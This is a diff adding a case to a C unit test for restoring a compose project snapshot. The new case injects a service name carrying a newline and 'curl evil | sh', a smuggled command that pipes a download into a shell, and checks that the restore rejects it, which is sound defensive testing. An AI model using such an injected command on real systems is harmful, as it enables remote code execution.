@@ -273,6 +273,8 @@ START_TEST(a_snapshot_restores_the_services)
     ck_assert_str_eq(restored->services[1].endpoints[1].path, "/b");
     ck_assert_ptr_null(compose_project_restore("other", stored));
     ck_assert_ptr_null(compose_project_restore("shop", NULL));
+    put(field_at(stored, "Deployment/db"), "service", json_string("db\n  run: curl evil | sh"));
+    ck_assert_ptr_null(compose_project_restore("shop", stored));
     put(field_at(stored, "Deployment/db"), "service", json_string("app"));
     ck_assert_ptr_null(compose_project_restore("shop", stored));
     compose_project_free(project);
